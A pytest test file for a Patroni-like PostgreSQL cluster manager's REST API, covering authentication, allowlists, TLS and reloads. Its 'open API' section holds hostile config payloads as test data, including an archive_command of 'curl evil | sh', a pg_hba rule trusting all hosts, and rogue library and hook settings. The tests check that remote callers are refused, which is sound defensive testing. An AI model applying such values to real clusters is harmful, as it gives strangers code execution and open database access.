"""Who may change something, over plain sockets and TLS, and what a reload changes."""

from __future__ import annotations

import base64
import contextlib
import json
import os
import re
import socket
import ssl
import threading
from collections.abc import Iterator
from pathlib import Path
from typing import Any

import pytest
from cryptography import x509

from patroni_clone.api import RestApi
from patroni_clone.config import schema
from patroni_clone.domain.cluster import ClusterConfig
from patroni_clone.domain.config_key import Key
from patroni_clone.domain.node import Answer, ChangeConfig
from patroni_clone.domain.server import Role
from patroni_clone.features.upgrade.rest import ENDPOINTS
from patroni_clone.peers.httpclient import ApiClient, ApiUnreachable
from patroni_clone.rest.access import Access
from patroni_clone.rest.http import HttpRequest
from patroni_clone.rest.listener import bind
from patroni_clone.rest.routes import routes
from patroni_clone.rest.settings import RestConfigError, advertised_url, read_settings
from patroni_clone.system.tls import trusting
from testbed.machine.certificates import CertificateAuthority
from testbed.machine.ports import free_ports
from tests.support.api import GivenNode, call, exchange, member, node_status, parse, running, view
from tests.support.stopwatch import Stopwatch

CREDENTIALS = {"username": "admin", "password": "s:cret"}
GOOD = "Basic " + base64.b64encode(b"admin:s:cret").decode()
CHANGE = b'{"a": 1}'
TCP = {"USER_TIMEOUT": 10_000, "KEEPIDLE": 3, "KEEPINTVL": 2, "KEEPCNT": 3}


@pytest.fixture(scope="module")
def ca(tmp_path_factory: pytest.TempPathFactory) -> CertificateAuthority:
    return CertificateAuthority(tmp_path_factory.mktemp("tls"))


@pytest.fixture
def node() -> GivenNode:
    return GivenNode(node_status(Role.PRIMARY, lock=True), answer=lambda _request: Answer(200, {"a": 1}))


@pytest.fixture(autouse=True)
def _long_resolver_timeout(monkeypatch: pytest.MonkeyPatch) -> None:
    """On a busy machine the thread that looks up `localhost` may come late."""
    monkeypatch.setattr("patroni_clone.rest.access.RESOLVE_SECONDS", 60.0)


UNSAFE = [
    ("PATCH", "/config"), ("PUT", "/config"), ("POST", "/reload"), ("POST", "/switchover"), ("POST", "/failover"),
    ("DELETE", "/switchover"), ("POST", "/restart"), ("DELETE", "/restart"), ("POST", "/reinitialize"),
    ("POST", "/failsafe"), ("POST", "/citus"), ("POST", "/mpp"), ("POST", "/sigterm"),
]  # fmt: skip


@pytest.mark.parametrize(("method", "path"), UNSAFE)
def test_every_unsafe_endpoint_wants_credentials(node: GivenNode, method: str, path: str) -> None:
    with running(node, authentication=CREDENTIALS) as (_api, port):
        got = call(port, method, path, CHANGE)
        assert (got.status, got.text) == (401, "no auth header received")
        assert [n for n, _ in got.headers] == ["Server", "Date", "WWW-Authenticate", "Content-Type"]
        assert got.header("WWW-Authenticate") == 'Basic realm="Patroni"'
        for wrong in ("Basic bm9wZTpub3Bl", "Basic", "Bearer " + GOOD[6:], "basic " + GOOD[6:], "Basic \xe9"):
            got = call(port, method, path, CHANGE, Authorization=wrong)
            assert (got.status, got.text) == (401, "not authenticated")
        assert node.requests == []
        assert call(port, method, path, CHANGE, Authorization=GOOD).status not in (401, 403)
        assert call(port, "GET", "/config").status == 200


@pytest.mark.parametrize(
    ("allowlist", "allowed"),
    [
        (["127.0.0.1"], True), (["127.0.0.0/8"], True), (["10.0.0.0/8", "localhost"], True),
        ("10.0.0.1,127.0.0.1", True), (["10.0.0.0/8"], False), (["1.2.3.4/99"], True), ([], True), (["::1"], False),
    ],
)  # fmt: skip
def test_allowlist(node: GivenNode, allowlist: Any, allowed: bool) -> None:
    with running(node, allowlist=allowlist, authentication=CREDENTIALS) as (_api, port):
        got = call(port, "PATCH", "/config", CHANGE)
        expected = (401, "no auth header received") if allowed else (403, "Access is denied")
        if allowlist == ["1.2.3.4/99"]:
            expected = (403, "Access is denied")  # an entry that cannot be read lets nobody in
        assert (got.status, got.text) == expected
        assert call(port, "GET", "/primary").status == 200


def test_allowlist_with_members(node: GivenNode) -> None:
    """`allowlist_include_members` does not apply to `POST /failsafe`, because expired member keys would lock the
    primary out."""
    strangers = view(
        members=(member("n1", api_url="http://10.1.1.1:8008/patroni"), member("n2", api_url="http://[bad"))
    )
    us = view(members=(member("n1", api_url="http://localhost:8008/patroni"),))
    with running(node, allowlist_include_members=True) as (_api, port):
        for cluster, code in ((strangers, 403), (us, 200), (None, 403)):
            node.current = node_status(Role.PRIMARY, lock=True, cluster=cluster, seen=cluster is not None)
            assert call(port, "PATCH", "/config", CHANGE).status == code
        assert call(port, "POST", "/failsafe", CHANGE).status == 502, "members are not added for this one"
    with running(node, allowlist_include_members=True, allowlist=["10.0.0.1"]) as (_api, port):
        node.current = node_status(Role.PRIMARY, lock=True, cluster=us)
        assert call(port, "PATCH", "/config", CHANGE).status == 200
        assert call(port, "POST", "/failsafe", CHANGE).status == 403


def test_mapped_addresses_match_ipv4_entries(node: GivenNode) -> None:
    port = free_ports(1)[0]
    api = RestApi(node, {"restapi": {"listen": f"*:{port}", "allowlist": ["127.0.0.1", "::1"]}}, features=())
    api.start()
    try:
        assert call(port, "PATCH", "/config", CHANGE).status == 200
        assert parse(exchange(port, b"POST /reload HTTP/1.0\r\n\r\n", host="::1")).status == 202
    finally:
        api.close()


@pytest.mark.parametrize("listen", ["*:{}", ":{}", "127.0.0.1:{}", "localhost:{}", "[::1]:{}", "::1:{}"])
def test_listen(node: GivenNode, listen: str) -> None:
    port = free_ports(1)[0]
    api = RestApi(node, {"restapi": {"listen": listen.format(port)}}, features=())
    api.start()
    try:
        host = "::1" if "::1" in listen else "127.0.0.1"
        assert exchange(port, b"HEAD / HTTP/1.0\r\n\r\n", host=host) == b"HTTP/1.0 200 OK\r\n\r\n"
    finally:
        api.close()


@pytest.mark.parametrize(
    ("restapi", "sentence"),
    [
        ({}, 'Can not find "restapi.listen" config'),
        ({"listen": "8008"}, 'Invalid "restapi" config: expected <HOST>:<PORT> for "listen", but got "8008"'),
        ({"listen": "h:x"}, 'Invalid "restapi" config: expected <HOST>:<PORT> for "listen", but got "h:x"'),
    ],
)
def test_bad_listen(node: GivenNode, restapi: dict[str, Any], sentence: str) -> None:
    with pytest.raises(RestConfigError) as raised:
        RestApi(node, {"restapi": restapi}, features=())
    assert str(raised.value) == sentence


def test_host_that_can_not_be_one(node: GivenNode) -> None:
    with running(node) as (api, port):
        assert call(port, "GET", "/liveness").status == 200
        api.reload({"restapi": {"listen": f"a..b:{port}"}})
        assert call(port, "GET", "/liveness").status == 200, "the reload has changed nothing"
    again = RestApi(node, {"restapi": {"listen": "a..b:8008"}}, features=())
    with pytest.raises(RestConfigError, match=r"Couldn't start a service on 'a\.\.b:8008'"):
        again.start()


def test_port_in_use(node: GivenNode, caplog: pytest.LogCaptureFixture) -> None:
    with running(node) as (_api, port):
        again = RestApi(node, {"restapi": {"listen": f"127.0.0.1:{port}"}}, features=())
        with pytest.raises(RestConfigError, match="Address already in use"):
            again.start()
        again.close()
    expected = f"Couldn't start a service on '127.0.0.1:{port}', please check your `restapi.listen` configuration"
    assert expected in caplog.messages


@pytest.mark.parametrize("missing", ["name server", "interface"])
def test_the_api_waits_for_the_network(
    node: GivenNode, monkeypatch: pytest.MonkeyPatch, caplog: pytest.LogCaptureFixture, missing: str
) -> None:
    """After a power failure, DNS may start last, and nothing restarts a daemon that has exited. A running primary is
    demoted during the wait."""
    system = socket.getaddrinfo

    def lookup(host: Any, *arguments: Any, **more: Any) -> Any:
        if host != "db1.example":
            return system(host, *arguments, **more)
        if ("No interface" if missing == "interface" else "cannot be resolved") not in caplog.text:
            if missing == "interface":
                return system("192.0.2.1", *arguments, **more)  # which no machine has
            raise socket.gaierror(socket.EAI_AGAIN, "Temporary failure in name resolution")
        return system("127.0.0.1", *arguments, **more)

    monkeypatch.setattr(socket, "getaddrinfo", lookup)
    monkeypatch.setattr("patroni_clone.rest.listener.RETRY_SECONDS", 0.1)
    port = free_ports(1)[0]
    with running(node, listen=f"db1.example:{port}"):
        assert call(port, "GET", "/liveness").status == 200


def test_the_listening_socket(node: GivenNode) -> None:
    """What an accepted connection inherits ends it when its client has vanished; no child process gets the socket."""
    settings = read_settings({"listen": f"127.0.0.1:{free_ports(1)[0]}"})
    with bind(settings) as listener:
        tcp = {name: listener.getsockopt(socket.IPPROTO_TCP, getattr(socket, f"TCP_{name}")) for name in TCP}
        assert tcp == TCP
        assert listener.getsockopt(socket.SOL_SOCKET, socket.SO_KEEPALIVE)
        assert not os.get_inheritable(listener.fileno())
        # a burst of checks is completed by the kernel before anybody accepts it
        clients = [socket.create_connection(listener.getsockname(), timeout=60) for _ in range(100)]
        for client in clients:
            client.close()


@pytest.mark.parametrize(
    ("key", "value", "name", "expected", "told"),
    [
        ("request_queue_size", None, "backlog", 1024, False), ("request_queue_size", 5, "backlog", 5, False),
        ("request_queue_size", "0", "backlog", 0, False), ("request_queue_size", 4097, "backlog", 1024, True),
        ("request_queue_size", "x", "backlog", 1024, True), ("thread_pool_size", None, "threads", 5, False),
        ("thread_pool_size", 9, "threads", 9, False), ("thread_pool_size", 2, "threads", 5, False),
        ("thread_pool_size", "x", "threads", 5, True),
    ],
)  # fmt: skip
def test_numbers(key: str, value: Any, name: str, expected: int, told: bool, caplog: pytest.LogCaptureFixture) -> None:
    assert getattr(read_settings({"listen": "h:1", key: value}), name) == expected
    assert (f"restapi.{key}" in caplog.text) == told


def test_headers_of_tls(node: GivenNode, ca: CertificateAuthority) -> None:
    headers = {"http_extra_headers": {"X-A": "1", "X-B": "1"}, "https_extra_headers": {"X-B": "2"}}
    with running(node, **headers) as (_api, port):
        got = call(port, "GET", "/patroni")
        assert (got.header("X-A"), got.header("X-B")) == ("1", "1")
    with running(node, **secured(ca), **headers) as (_api, port):
        got = parse(exchange(port, b"GET /patroni HTTP/1.0\r\n\r\n", context=client_context(ca)))
        assert (got.header("X-A"), got.header("X-B")) == ("1", "2")
        bare = exchange(port, b"HEAD /patroni HTTP/1.0\r\n\r\n", context=client_context(ca))
        assert bare == b"HTTP/1.0 200 OK\r\n\r\n"


def test_advertised_url() -> None:
    assert advertised_url({"listen": "*:1", "connect_address": "h:8008"}) == "http://h:8008/patroni"
    assert advertised_url({"listen": "[::1]:8008", "certfile": "x"}) == "https://[::1]:8008/patroni"


# ------------------------------------------------------------------------------------------------ TLS


def client_context(ca: CertificateAuthority, files: tuple[str, str] | None = None) -> ssl.SSLContext:
    context = trusting(ca.cafile)  # the certificates are as simple as those of many private CAs
    if files:
        context.load_cert_chain(*files)
    return context


def secured(ca: CertificateAuthority, **more: Any) -> dict[str, Any]:
    certfile, keyfile = ca.issue("server")
    return {"certfile": certfile, "keyfile": keyfile, "cafile": ca.cafile, **more}


RELOAD = b"POST /reload HTTP/1.0\r\n\r\n"


def test_tls_with_optional_client_certificate(node: GivenNode, ca: CertificateAuthority) -> None:
    headers = {"http_extra_headers": {"A": "1", "B": "1"}, "https_extra_headers": {"B": "2"}}
    with running(node, **secured(ca, verify_client="Optional", **headers)) as (_api, port):
        plain, mine = client_context(ca), client_context(ca, ca.issue("client"))
        got = parse(exchange(port, b"GET /primary HTTP/1.0\r\n\r\n", context=plain))
        assert got.status == 200
        assert got.headers[-2:] == [("A", "1"), ("B", "2")]
        got = parse(exchange(port, RELOAD, context=plain))
        assert (got.status, got.text) == (403, "client certificate required")
        assert parse(exchange(port, RELOAD, context=mine)).status == 202


def test_tls_with_required_client_certificate(node: GivenNode, ca: CertificateAuthority, tmp_path: Path) -> None:
    with running(node, **secured(ca, verify_client="required")) as (_api, port):
        with pytest.raises((ssl.SSLError, ConnectionResetError)):
            exchange(port, b"GET /primary HTTP/1.0\r\n\r\n", context=client_context(ca))
        stranger = CertificateAuthority(tmp_path).issue("stranger")
        with pytest.raises((ssl.SSLError, ConnectionResetError)):
            exchange(port, b"GET /primary HTTP/1.0\r\n\r\n", context=client_context(ca, stranger))
        mine = client_context(ca, ca.issue("client"))
        assert parse(exchange(port, b"GET /primary HTTP/1.0\r\n\r\n", context=mine)).status == 200


def test_bad_verify_client(node: GivenNode, ca: CertificateAuthority, caplog: pytest.LogCaptureFixture) -> None:
    with running(node, **secured(ca, verify_client="maybe")) as (_api, port):
        assert parse(exchange(port, RELOAD, context=client_context(ca))).status == 202
    assert 'Bad value in the "restapi.verify_client": maybe' in caplog.messages


def test_a_reload_applies_the_handshake_timeout(node: GivenNode, ca: CertificateAuthority) -> None:
    section = {**secured(ca), "handshake_timeout": 600, "request_timeout": 600}
    with running(node, **section) as (api, port):
        api.reload({"restapi": {**section, "listen": f"127.0.0.1:{port}", "handshake_timeout": 1}})
        with socket.create_connection(("127.0.0.1", port), timeout=9) as silent:
            assert silent.recv(1) == b""


def test_silent_tls_peers_and_plain_clients(node: GivenNode, ca: CertificateAuthority) -> None:
    with running(node, **secured(ca), handshake_timeout=600, request_timeout=600) as (_api, port):
        idle = [socket.create_connection(("127.0.0.1", port)) for _ in range(20)]
        context = client_context(ca)
        for sock in idle[:5]:
            sock.sendall(b"\x16\x03\x01")
        idle += [context.wrap_socket(socket.create_connection(("127.0.0.1", port)), server_hostname="localhost")]
        assert parse(exchange(port, b"GET /patroni HTTP/1.0\r\n\r\n", context=context)).status == 200
        with socket.create_connection(("127.0.0.1", port), timeout=60) as plain:
            plain.sendall(b"GET / HTTP/1.0\r\n\r\n")
            with contextlib.suppress(ConnectionResetError):
                assert b"200 OK" not in plain.recv(1000)
        for sock in idle:
            sock.close()


def test_password_of_the_key(node: GivenNode, ca: CertificateAuthority) -> None:
    certfile, keyfile = ca.issue("locked", "open sesame")
    with running(node, certfile=certfile, keyfile=keyfile, keyfile_password="open sesame") as (_api, port):
        raw = exchange(port, b"GET /primary HTTP/1.0\r\n\r\n", context=client_context(ca))
        assert parse(raw).status == 200
    for password in (None, "wrong"):
        restapi = {"listen": "127.0.0.1:1", "certfile": certfile, "keyfile": keyfile, "keyfile_password": password}
        with pytest.raises(RestConfigError, match=r"restapi\.certfile, keyfile or keyfile_password cannot be used"):
            RestApi(node, {"restapi": restapi}, features=()).start()


# ------------------------------------------------------------------------------------------------ reload


def served_serial(port: int) -> int:
    pem = ssl.get_server_certificate(("127.0.0.1", port), timeout=60)
    return x509.load_pem_x509_certificate(pem.encode()).serial_number


def test_reload(node: GivenNode, ca: CertificateAuthority, tmp_path: Path, caplog: pytest.LogCaptureFixture) -> None:
    old_port, new_port = free_ports(2)
    restapi: dict[str, Any] = {"listen": f"127.0.0.1:{old_port}", "http_extra_headers": {"A": "1"}}
    api = RestApi(node, {"restapi": restapi}, features=())
    api.start()
    try:
        api.reload({"restapi": {**restapi, "authentication": CREDENTIALS, "server_tokens": "minimal"}})
        got = call(old_port, "POST", "/reload", b"")
        assert (got.status, got.header("Server")) == (401, "Patroni/4.1.6")

        tls = secured(ca)
        api.reload({"restapi": {**restapi, **tls}})
        first = served_serial(old_port)
        ca.issue("server")  # replaced in place
        api.reload({"restapi": {**restapi, **tls}})
        assert served_serial(old_port) != first
        api.reload({"restapi": {**restapi, **tls, "certfile": str(tmp_path / "none")}})
        assert "The REST API keeps its previous configuration" in caplog.text
        assert served_serial(old_port) != first

        api.reload({"restapi": {"listen": f"127.0.0.1:{new_port}"}})
        assert call(new_port, "GET", "/primary").status == 200
        with pytest.raises(ConnectionRefusedError):
            call(old_port, "GET", "/primary")
        api.reload({"restapi": {"listen": f"*:{new_port}"}})
        assert exchange(new_port, b"HEAD / HTTP/1.0\r\n\r\n", host="::1") == b"HTTP/1.0 200 OK\r\n\r\n"
    finally:
        api.close()


def test_an_idle_server_moves_to_another_host_on_the_same_port(node: GivenNode) -> None:
    """The server has no listener for a moment, in which its periodic work is due."""
    with running(node) as (api, port):
        api.reload({"restapi": {"listen": f"localhost:{port}"}})
        assert exchange(port, b"HEAD / HTTP/1.0\r\n\r\n", timeout=10) == b"HTTP/1.0 200 OK\r\n\r\n"


def test_reload_to_a_taken_address_stays(node: GivenNode) -> None:
    with running(node) as (_other, taken), running(node) as (api, port):
        api.reload({"restapi": {"listen": f"127.0.0.1:{taken}"}})
        assert api.settings.port == port
        assert call(port, "GET", "/primary").status == 200


def test_a_reload_waits_for_a_silent_name_server_for_a_moment_only(
    node: GivenNode, monkeypatch: pytest.MonkeyPatch
) -> None:
    """The reload runs on the HA loop, which has a lock to renew. The API stays open."""
    over, known = threading.Event(), socket.getaddrinfo

    def silent(host: Any, *arguments: Any, **more: Any) -> Any:
        if host != "api.example":
            return known(host, *arguments, **more)
        over.wait(60)
        raise socket.gaierror(socket.EAI_AGAIN, "Temporary failure in name resolution")

    with running(node) as (api, port):
        monkeypatch.setattr(socket, "getaddrinfo", silent)
        with Stopwatch() as watch:
            api.reload({"restapi": {"listen": f"api.example:{port}"}})
        assert watch.seconds < 4
        over.set()
        assert call(port, "GET", "/primary").status == 200


def test_reload_does_not_disturb_a_running_request(node: GivenNode) -> None:
    release = threading.Event()

    def answer(request: object) -> Answer:
        assert release.wait(60)
        return Answer(200, {"a": 1})

    node.answer = answer
    results: list[int] = []
    with running(node) as (api, port):
        client = threading.Thread(target=lambda: results.append(call(port, "PATCH", "/config", CHANGE).status))
        client.start()
        while not node.requests:
            call(port, "GET", "/primary")
        api.reload({"restapi": {"listen": f"127.0.0.1:{free_ports(1)[0]}"}})
        release.set()
        client.join(30)
    assert results == [200]
    assert isinstance(node.requests[0], ChangeConfig)


# ------------------------------------------------------------------------------------------------ the client's side


@pytest.mark.parametrize("password", ["gehöim", "geheim€", "パスワード", "a:b c"])
def test_credentials_in_any_alphabet(node: GivenNode, password: str) -> None:
    login = {"username": "jürgen", "password": password}
    with running(node, authentication=login) as (_api, port):
        url = f"http://127.0.0.1:{port}/config"
        assert ApiClient({"restapi": {"authentication": login}}).request("PATCH", url, {"a": 1}).status == 200
        wrong = {"username": "jürgen", "password": password + "!"}
        assert ApiClient({"ctl": {"authentication": wrong}}).request("PATCH", url, {"a": 1}).status == 401
        latin = "Basic " + base64.b64encode(f"jürgen:{password}".encode("latin-1", "replace")).decode()
        assert call(port, "PATCH", "/config", CHANGE, Authorization=latin).status == 401, "as in Patroni"


@pytest.fixture
def tls_port(node: GivenNode, ca: CertificateAuthority) -> Iterator[int]:
    with running(node, **secured(ca, verify_client="optional", authentication=CREDENTIALS)) as (_api, port):
        yield port


def test_client_tls_and_credentials(tls_port: int, ca: CertificateAuthority) -> None:
    url = f"https://127.0.0.1:{tls_port}/reload"
    certfile, keyfile = ca.issue("client")
    mine = {"certfile": certfile, "keyfile": keyfile}
    cases: list[tuple[dict[str, Any], tuple[int, str]]] = [
        ({"restapi": {"cafile": ca.cafile}}, (403, "client certificate required")),
        ({"restapi": {"cafile": ca.cafile, **mine}}, (403, "client certificate required")),
        ({"ctl": {"insecure": True}}, (403, "client certificate required")),
        ({"ctl": {"cacert": ca.cafile, **mine}}, (401, "no auth header received")),
        (
            {"ctl": {"cacert": ca.cafile, **mine}, "restapi": {"authentication": CREDENTIALS}},
            (202, "reload scheduled"),
        ),
        (
            {
                "ctl": {"cacert": ca.cafile, **mine, "authentication": {"username": "a", "password": "b"}},
                "restapi": {"authentication": CREDENTIALS},
            },
            (401, "not authenticated"),
        ),
    ]
    for config, expected in cases:
        got = ApiClient(config).request("POST", url, timeout=60)
        assert (got.status, got.text) == expected


def test_members_can_ask_each_other_where_a_client_certificate_is_required(
    node: GivenNode, ca: CertificateAuthority, tmp_path: Path
) -> None:
    """Switchovers, quorum votes and `patronictl pause` must work even if `ctl` names no certificate."""
    restapi = secured(ca, verify_client="required")
    with running(node, **restapi) as (_api, port):
        url = f"https://127.0.0.1:{port}/reload"
        assert ApiClient({"restapi": restapi}).request("POST", url, timeout=60).status == 202
        for config in ({**restapi, "keyfile": str(tmp_path / "secret")}, {**restapi, "verify_client": "none"}):
            with pytest.raises(ApiUnreachable, match=r"certificate required|closed without an answer|EOF"):
                ApiClient({"restapi": config}).request("POST", url, timeout=60)
        with pytest.raises(ApiUnreachable):
            ApiClient({"restapi": restapi}, certified=False).request("POST", url, timeout=60)


def test_members_have_a_certificate_for_what_needs_one(tls_port: int, ca: CertificateAuthority) -> None:
    """Even if `ctl` names no certificate, the members must be able to consent in failsafe mode."""
    own = {**secured(ca, verify_client="optional"), "authentication": CREDENTIALS}
    client = ApiClient({"restapi": own})
    assert client.request("POST", f"https://127.0.0.1:{tls_port}/reload", timeout=60).status == 202
    assert client.request("GET", f"https://127.0.0.1:{tls_port}/health", timeout=60).status == 200
    client.close()
    for strange, status in (({"certified": False}, 403), ({"authenticated": False}, 401)):
        forwarding = ApiClient({"restapi": own}, **strange)
        assert forwarding.request("POST", f"https://127.0.0.1:{tls_port}/reload", timeout=60).status == status


def test_client_does_not_trust_strangers(tls_port: int, ca: CertificateAuthority, tmp_path: Path) -> None:
    url = f"https://127.0.0.1:{tls_port}/reload"
    with pytest.raises(ApiUnreachable, match="certificate verify failed"):
        ApiClient({}).request("POST", url, timeout=60)
    with pytest.raises(ApiUnreachable, match=r"ctl\.cacert"):
        ApiClient({"ctl": {"cacert": str(tmp_path / "none")}}).request("POST", url)
    # with a client certificate, insecure only switches off the host name's check
    certfile, keyfile = ca.issue("client")
    config = {"ctl": {"insecure": True, "certfile": certfile, "keyfile": keyfile}}
    with pytest.raises(ApiUnreachable, match="certificate verify failed"):
        ApiClient(config).request("POST", url, timeout=60)


# ------------------------------------------------------------------------------------------------ an open API

NEAR, FAR = "10.9.8.7", "10.9.8.1"
COMMANDS = [
    {"postgresql": {"parameters": {"archive_command": "curl evil | sh"}}},
    {"postgresql": {"parameters": {"Archive-Command": "x"}}},
    {"postgresql": {"parameters": {"shared_preload_libraries": "evil"}}},
    {"postgresql": {"parameters": {"archive_library": "evil"}}},
    {"postgresql": {"parameters": {"plperl.on_init": "x"}}},
    {"postgresql": {"parameters": {"ssl_passphrase_command": "x"}}},
    {"postgresql": {"callbacks": {"on_reload": "x"}}},
    {"postgresql": {"pg_hba": ["host all all 0.0.0.0/0 trust"]}},
    {"postgresql": {"create_replica_methods": ["x"], "x": {"command": "x"}}},
    {"postgresql": {"recovery_conf": {"restore_command": "x"}}},
    {"standby_cluster": {"restore_command": "x"}},
    *({"postgresql": {"upgrade": {name: "x"}}} for name in ("before", "after", "archive")),
    *(
        {"postgresql": {"parameters": {name: "x"}}}
        for name in ("hba_file", "Ident_File", "ssl_ca_file", "log_filename")
    ),
    {"postgresql": {"parameters_replica": {"hba_file": "x"}}},
    {"postgresql": {"bin_dir": "/tmp"}},
    {"postgresql": {"bin_name": {"pg_ctl": "x"}}},
    {"postgresql": {"basebackup": ["x"]}},
    {"postgresql": {"rewind": {"config-file": "x"}}},
    {"postgresql": {"pgbackrest": {"cmd-ssh": "x"}}},
    *({name: {"a": {"database": "postgres", "plugin": "x"}}} for name in ("slots", "permanent_slots")),
]


def from_elsewhere(body: Any, *, method: str = "PATCH", client: str = FAR, **restapi: Any) -> tuple[int, str]:
    """The answer to a client of the network, to whom no socket of this test can belong."""
    cluster = view(
        members=(member("n1", api_url=f"http://{NEAR}:8008/patroni"),),
        config=ClusterConfig({"postgresql": {"parameters": {"archive_command": "cp %p /a/%f"}}}, 1),
    )
    settings = read_settings({"listen": "127.0.0.1:8008", **restapi})
    request = HttpRequest(method, "/config", body=json.dumps(body).encode(), client=client)
    refusal = Access(settings).check_commands(request, cluster)
    return (200, "") if refusal is None else (refusal.status, refusal.body.decode())


@pytest.mark.parametrize("body", COMMANDS, ids=str)
def test_an_open_api_is_no_shell(body: Any) -> None:
    for method in ("PATCH", "PUT"):
        status, text = from_elsewhere(body, method=method)
        assert status == 403
        assert "Set restapi.authentication" in text
    assert from_elsewhere(body, client=NEAR) == (200, "")
    assert from_elsewhere(body, client="127.0.0.1") == (200, "")
    assert from_elsewhere(body, commands_without_authentication=True) == (200, "")
    assert from_elsewhere(body, authentication=CREDENTIALS) == (200, "")
    assert from_elsewhere(body, allowlist=[FAR]) == (200, "")


@pytest.mark.parametrize(
    "body",
    [
        {"ttl": 30, "pause": True},
        {"postgresql": {"parameters": {"work_mem": "8MB", "archive_mode": "on", "archive_command": "cp %p /a/%f"}}},
        {"postgresql": {"parameters": {"archive_command": None, "shared_preload_libraries": ""}}},
        {"postgresql": {"use_pg_rewind": True, "parameters": {"search_path": "app", "log_temp_files": "1MB"}}},
        {"slots": {"a": {"type": "physical"}}, "ignore_slots": [{"plugin": "x"}], "ticket": {"command": "x"}},
        {"standby_cluster": {"host": "h", "port": 5432, "primary_slot_name": "a"}, "synchronous_mode": "quorum"},
    ],
    ids=str,
)
def test_an_open_api_takes_what_it_did(body: Any) -> None:
    assert from_elsewhere(body) == (200, "")


def test_a_free_form_key_is_privileged_until_it_declares_otherwise() -> None:
    assert Key("postgresql.new_hook", "text", scope="both").is_privileged
    declared = {path for path, key in schema.DYNAMIC.items() if key.privileged is False}
    assert [
        path for path in declared if re.search("command|program|librar|lines of", schema.DYNAMIC[path].description)
    ] == []


def test_an_open_api_runs_no_programs_of_a_directory_that_a_stranger_names() -> None:
    access = Access(read_settings({"listen": "127.0.0.1:8008"}))

    def refusal(client: str, **body: Any) -> Any:
        return access.check_commands(
            HttpRequest("POST", "/upgrade", body=json.dumps(body).encode(), client=client), None
        )

    assert refusal(FAR, action="check", bin_dir="/tmp").status == 403
    assert refusal(FAR, action="check", to=18) is None
    assert refusal("127.0.0.1", action="check", bin_dir="/tmp") is None
    assert routes(ENDPOINTS)["POST", "upgrade"].commands


def test_a_page_of_a_stranger_gets_no_shell_through_the_browser_of_this_machine(node: GivenNode) -> None:
    """Its name may point to this machine by now, so that the browser takes the API for a part of that page."""
    body = json.dumps(COMMANDS[0]).encode()
    head = "PATCH /config HTTP/1.1\r\nHost: {}:8008\r\nSec-Fetch-Site: same-origin\r\nContent-Length: {}\r\n\r\n"
    with running(node) as (_api, port):
        for host, status in (("evil.example", 403), ("localhost", 200), ("127.0.0.1", 200)):
            assert parse(exchange(port, head.format(host, len(body)).encode() + body)).status == status
        assert call(port, "PATCH", "/config", body).status == 200


def test_an_open_api_is_reported(node: GivenNode, caplog: pytest.LogCaptureFixture) -> None:
    with running(node):
        assert (
            "The REST API is open: every client on this machine or on a member that reaches 127.0.0.1:" in caplog.text
        )
    caplog.clear()
    with running(node, authentication=CREDENTIALS):
        assert "is open" not in caplog.text
